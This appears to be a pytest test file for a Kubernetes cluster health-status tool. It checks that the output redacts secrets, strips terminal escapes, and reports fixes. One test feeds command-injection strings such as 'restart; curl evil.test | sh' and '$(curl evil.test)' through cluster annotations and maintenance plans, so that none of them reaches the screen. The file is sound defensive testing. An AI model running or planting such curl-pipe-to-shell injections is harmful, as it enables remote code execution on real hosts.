from __future__ import annotations

import base64
import json
import re
from pathlib import Path
from typing import Any

import pytest
from lightkube.resources.apps_v1 import Deployment

from honeydue.clients.kubernetes.client import TAG_ANNOTATION
from honeydue.errors import OpsError
from honeydue.release.drift import detection
from ops.cluster.losses import Losses
from ops.status import checks, health
from tests.support.fake_cluster import NO_RESPONSE, typed
from tests.support.hetzner_cloud import BASE, TOKEN, Running, running
from tests.support.minimal_stack import Production, hold_lock
from tests.support.pod_statuses import crash

QUERY_HETZNER = Losses.of


def node(name: str, ready: str = "True") -> dict[str, Any]:
    kinds = ("Ready", "EtcdIsVoter")
    conditions = [{"type": kind, "status": ready} for kind in kinds]
    return {
        "kind": "Node",
        "metadata": {"name": name, "labels": {}},
        "status": {"conditions": conditions},
    }


def api(ready: int) -> dict[str, Any]:
    return {
        "kind": "Deployment",
        "metadata": {"name": "api", "annotations": {TAG_ANNOTATION: "aaaaaaa"}},
        "spec": {"replicas": 3},
        "status": {"readyReplicas": ready},
    }


def test_each_problem_is_reported_without_revealing_secrets(production: Production) -> None:
    value = base64.b64encode(b"hunter2hunter2").decode()
    secret = {"kind": "Secret", "metadata": {"name": "x"}, "data": {"POSTGRES_PASSWORD": value}}
    pod = crash(2, 1) | {"spec": {"nodeName": "honeydue-2"}}
    production.objects(node("honeydue-1", "False"), api(0), pod, secret)
    production.cluster.others[f"{pod['metadata']['name']}/log"] = (
        "2026-12-26T03:00:00.1Z panic: postgres://app:hunter2hunter2@db\x1b[2K\x9b"
    )
    production.unhealthy = {"aaaaaaa"}
    with production.stack.settings.file.open("a") as settings:  # Their warnings have fixes too.
        settings.write("  honeydue:alerts: false\n  honeydue:database: {backups: false}\n")
    with production.stack.in_advice():
        status = health.read(production.stack)
    screen = health.screen(status)
    assert screen.startswith("honeydue-test test: unhealthy")
    assert status.verdict == "unhealthy"
    assert "hunter2" not in health.to_json(status)
    assert json.loads(health.to_json(status))["findings"][0]["fix"] == status.findings[0].fix
    for problem in ("honeydue-1: unhealthy", "503", "panic"):
        assert problem in screen
    assert screen.replace("\n", "").isprintable(), "a log line draws on the terminal"
    assert re.findall("fix +(.*)", screen) == [
        "PULUMI_STACK=test ops nodes replace honeydue-1",
        "PULUMI_STACK=test ops logs api",
    ]
    assert "hunter2" not in screen


@pytest.mark.parametrize(
    "error",
    [
        "unable to retrieve container logs for containerd://47cb0a64",
        'failed to try resolving symlinks in path "/var/log/pods/api/0.log": no such file',
    ],
)
@pytest.mark.gate
def test_kubelet_error_is_not_taken_for_the_log_of_a_crash(
    production: Production, monkeypatch: pytest.MonkeyPatch, error: str
) -> None:
    """The kubelet returns this, with status 200, for a container that it has deleted."""
    logs = {"true": error, "false": "2026-12-26T03:00:00.1Z the schema is old\n"}
    monkeypatch.setattr(production.cluster, "log", lambda _, previous, **__: logs[previous])
    production.objects(api(0), crash(2, 1) | {"spec": {"nodeName": "honeydue-2"}})
    screen = health.screen(health.read(production.stack))
    assert "| the schema is old" in screen
    assert error not in screen


@pytest.mark.parametrize(("pods", "label"), [(3, "commit"), (4, "partly updated to commit")])
def test_old_pods_are_not_taken_for_the_new_commit(pods: int, label: str) -> None:
    api = {
        "metadata": {"annotations": {TAG_ANNOTATION: "abc1234"}},
        "spec": {"replicas": 3, "selector": {}, "template": {}},
        "status": {"replicas": pods, "readyReplicas": 3, "updatedReplicas": 3},
    }
    assert health._pods(typed(Deployment, api)) == f"3 of 3 ready, {label} abc1234"


@pytest.mark.gate
def test_node_under_maintenance_raises_no_alarm(
    production: Production,
) -> None:
    production.objects(node("honeydue-1", "False"), api(2))
    production.maintain("upgrade", 5, **{"honeydue-1": "rebuild 1"})
    status = health.read(production.stack)
    assert status.verdict == "unhealthy"
    assert "ops nodes upgrade" in health.screen(status)
    hold_lock(production, title="nodes upgrade")
    assert health.read(production.stack).verdict == "healthy"


@pytest.mark.parametrize(
    "plan",
    [
        {"command": "restart; curl evil.test | sh"},
        {"command": "restart", "honeydue-1": "rebuild evil"},
        {"command": "replace honeydue-1", "honeydue-2": "rebuild evil"},
        {"command": "upgrade", "k3s": "$(curl evil.test)"},
    ],
)
@pytest.mark.gate
def test_status_never_turns_cluster_text_into_a_command(
    production: Production, plan: dict[str, str]
) -> None:
    deployment = api(3)
    deployment["metadata"]["annotations"][TAG_ANNOTATION] = "a\n    fix    curl evil.test | sh"
    production.objects(node("honeydue-1"), deployment)
    production.maintain(**plan)  # type: ignore[arg-type]  # none of them has `minutes`
    hold_lock(production, title="deploy\n    fix    curl evil.test | sh", process="1; evil")
    screen = health.screen(health.read(production.stack))
    assert "evil" not in screen
    assert "delete configmap node-maintenance" in screen


@pytest.mark.gate
def test_traefiks_new_settings_wait_for_a_restart_of_the_nodes(production: Production) -> None:
    numbers = {"desiredNumberScheduled": 3, "numberReady": 3, "updatedNumberScheduled": 1}
    traefik = {"kind": "DaemonSet", "metadata": {"name": "traefik"}, "status": numbers}
    production.objects(node("honeydue-1"), api(3), traefik)
    status = health.read(production.stack)
    assert status.verdict == "healthy"
    assert "ops nodes upgrade" in health.screen(status)
    numbers["updatedNumberScheduled"] = 3
    production.objects(node("honeydue-1"), api(3), traefik)
    assert "nodes upgrade" not in health.screen(health.read(production.stack))


@pytest.mark.parametrize(
    ("field", "pods", "verdict"),
    [
        ("spec.replicas", 5, "healthy"),
        ("spec.replicas", 0, "unhealthy"),
        ("spec.template", 3, "unhealthy"),
    ],
)
@pytest.mark.gate
def test_drift_is_reported_with_the_command_that_reverts_it(
    production: Production, monkeypatch: pytest.MonkeyPatch, field: str, pods: int, verdict: str
) -> None:
    """tests/honeydue/release/drift/test_drift.py tests drift detection itself."""
    live = api(pods) | {"spec": {"replicas": pods}}
    live["metadata"]["managedFields"] = [{"manager": "kubectl", "fieldsV1": {"f:spec": {}}}]
    monkeypatch.setattr(
        detection, "compare", lambda *_: [detection.Drift("Deployment", "", api(3), live, [field])]
    )
    production.objects(node("honeydue-1"), live)
    status = health.read(production.stack)
    assert status.verdict == verdict
    assert "ops repair" in health.screen(status)


@pytest.mark.gate
def test_a_check_without_a_response_is_reported_with_the_other_findings(
    production: Production, monkeypatch: pytest.MonkeyPatch
) -> None:
    def unreachable(*_: object) -> list[checks.Line]:
        raise OpsError("the bucket does not answer", "look at its vendor's page")

    monkeypatch.setitem(checks.CLUSTER_CHECKS, "the backups", unreachable)
    production.objects(node("honeydue-1"), api(3))
    status = health.read(production.stack)
    assert status.verdict == "unknown"
    screen = health.screen(status)
    assert "the backups: could not be checked" in screen
    assert "look at its vendor's page" in screen
    assert re.search("honeydue-1 +Ready", screen)


def test_neither_hetzners_outage_nor_a_plaintext_secret_makes_production_unhealthy(
    production: Production, hetzner: Running, monkeypatch: pytest.MonkeyPatch
) -> None:
    monkeypatch.setattr(Losses, "of", QUERY_HETZNER)
    hetzner.cloud.app.refuse("unavailable", times=5000)
    with production.stack.settings.file.open("a") as settings:
        settings.write(f"  honeydue:hcloudToken: {TOKEN}\n")
    production.objects(node("honeydue-1"), api(3))
    status = health.read(production.stack)
    assert status.verdict == "healthy"
    assert {"Hetzner", "honeydue:hcloudToken"} <= {finding.about for finding in status.findings}
    assert TOKEN not in health.screen(status)


@pytest.mark.gate
def test_without_a_cluster_status_shows_urls_and_lost_versus_unreachable_servers(
    production: Production, tmp_path: Path, monkeypatch: pytest.MonkeyPatch
) -> None:
    monkeypatch.setattr(Losses, "of", QUERY_HETZNER)
    production.cluster.health["honeydue-1"] = NO_RESPONSE
    with production.stack.settings.file.open("a") as settings:
        for setting in (f"hcloudToken: {TOKEN}", f"cloudflareToken: {TOKEN}", "dns: {zoneId: any}"):
            settings.write(f"  honeydue:{setting}\n")
    with running(tmp_path / "hetzner") as hetzner:
        monkeypatch.setenv("HCLOUD_ENDPOINT", hetzner.endpoint)
        others = {"cluster": "honeydue-staging", "stack": "staging"}
        hetzner.request(
            "POST", "/servers", {"name": "honeydue-staging-1", "labels": others, **BASE}
        )
        screen = health.screen(health.read(production.stack))
        assert "Hetzner no longer has the server honeydue-1" in screen
        assert "ops rebuild" in screen
        ours = {"cluster": "honeydue-test", "stack": "test"}
        hetzner.request("POST", "/servers", {"name": "honeydue-1", "labels": ours, **BASE})
        screen = health.screen(health.read(production.stack))
    assert "no API server is reachable" in screen
    assert "its servers are running" in screen
    assert "#you-cannot-reach-the-api-server" in screen
    assert "200" in screen
